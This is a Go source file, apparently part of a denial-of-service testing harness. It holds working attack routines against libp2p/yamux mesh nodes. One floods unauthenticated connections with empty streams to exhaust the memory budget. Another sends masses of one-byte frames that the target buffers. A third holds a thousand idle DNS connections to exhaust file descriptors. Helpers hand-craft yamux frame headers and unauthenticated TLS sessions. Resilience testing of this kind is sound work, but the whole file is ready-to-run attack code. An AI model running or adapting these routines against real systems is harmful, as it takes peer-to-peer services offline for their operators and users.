package dos

import (
	"context"
	"crypto/rand"
	"encoding/binary"
	"io"
	"net"
	"net/netip"
	"time"

	"github.com/libp2p/go-libp2p/core/crypto"
	"github.com/libp2p/go-libp2p/core/protocol"
	"github.com/libp2p/go-libp2p/p2p/muxer/yamux"
	"github.com/libp2p/go-libp2p/p2p/net/upgrader"
	libp2ptls "github.com/libp2p/go-libp2p/p2p/security/tls"
	"github.com/multiformats/go-multistream"
)

// admissionTimeout is how long a node keeps an unauthenticated connection.
const admissionTimeout = 10 * time.Second

// emptyStreams exhausts libp2p's memory budget for connections. It reserves 256 KB per stream, and opening one takes 12
// bytes.
func emptyStreams(ctx context.Context, a *attacker) error {
	a.repeat(ctx, 1, func(ctx context.Context, t Target) error {
		round, cancel := context.WithTimeout(ctx, admissionTimeout)
		defer cancel()
		for i := range 24 {
			streams := 256 >> max(0, i-14) // the last connections fill the remainder
			if c, err := dialTLS(round, t.LANAddr); err == nil {
				var opened []byte
				for s := range max(streams, 1) {
					opened = append(opened, frameHeader(frameNewStream, s, 0)...)
				}
				_, _ = c.Write(opened)
			}
		}
		<-round.Done()
		return nil
	})
	return nil
}

// tinyFrames sends one-byte frames that the target never reads. Each is buffered with about 30 bytes of overhead.
func tinyFrames(ctx context.Context, a *attacker) error {
	const streams, bytes = 255, 5000
	a.repeat(ctx, 4, func(ctx context.Context, t Target) error {
		round, cancel := context.WithTimeout(ctx, admissionTimeout)
		defer cancel()
		c, err := dialTLS(round, t.LANAddr)
		if err != nil {
			return err
		}
		for s := range streams {
			payload := frameHeader(frameNewStream, s, 0)
			for range bytes {
				payload = append(append(payload, frameHeader(frameData, s, 1)...), 0)
			}
			if _, err := c.Write(payload); err != nil {
				return err
			}
		}
		<-round.Done()
		return nil
	})
	return nil
}

// idleDNSConns exhausts the agent's file descriptors with idle DNS connections.
func idleDNSConns(ctx context.Context, a *attacker) error {
	a.repeat(ctx, 1000, func(ctx context.Context, t Target) error {
		c, err := (&net.Dialer{Timeout: time.Second}).DialContext(ctx, "tcp", netip.AddrPortFrom(t.MeshAddr, 53).String())
		if err != nil {
			return err
		}
		defer c.Close()
		defer context.AfterFunc(ctx, func() { _ = c.Close() })()
		_, _ = io.Copy(io.Discard, c) // until the target closes it
		return nil
	})
	return nil
}

// dialTLS returns an unauthenticated connection that is ready for yamux. It is closed when ctx is done.
func dialTLS(ctx context.Context, addr netip.Addr) (net.Conn, error) {
	raw, err := (&net.Dialer{Timeout: 3 * time.Second}).DialContext(ctx, "tcp", netip.AddrPortFrom(addr, meshPort).String())
	if err != nil {
		return nil, err
	}
	context.AfterFunc(ctx, func() { _ = raw.Close() })
	if _, err := multistream.SelectOneOf([]protocol.ID{libp2ptls.ID}, raw); err != nil {
		return nil, err
	}
	key, _, err := crypto.GenerateEd25519Key(rand.Reader)
	if err != nil {
		return nil, err
	}
	muxers := []upgrader.StreamMuxer{{ID: yamux.ID, Muxer: yamux.DefaultTransport}}
	secure, err := libp2ptls.New(libp2ptls.ID, key, muxers)
	if err != nil {
		return nil, err
	}
	c, err := secure.SecureOutbound(ctx, raw, "")
	if err != nil {
		return nil, err
	}
	go func() { _, _ = io.Copy(io.Discard, c) }() // returns when the connection closes
	return c, nil
}

// Frame types of yamux (github.com/hashicorp/yamux/blob/master/spec.md).
const (
	frameData      = 0
	frameNewStream = 1 // a window update of zero, sent with the SYN flag
)

// frameHeader returns a yamux header for the dialer's nth stream.
func frameHeader(kind byte, stream, length int) []byte {
	b := []byte{0, kind}
	b = binary.BigEndian.AppendUint16(b, uint16(kind)) // SYN is 1, too
	b = binary.BigEndian.AppendUint32(b, uint32(2*stream+1))
	return binary.BigEndian.AppendUint32(b, uint32(length))
}
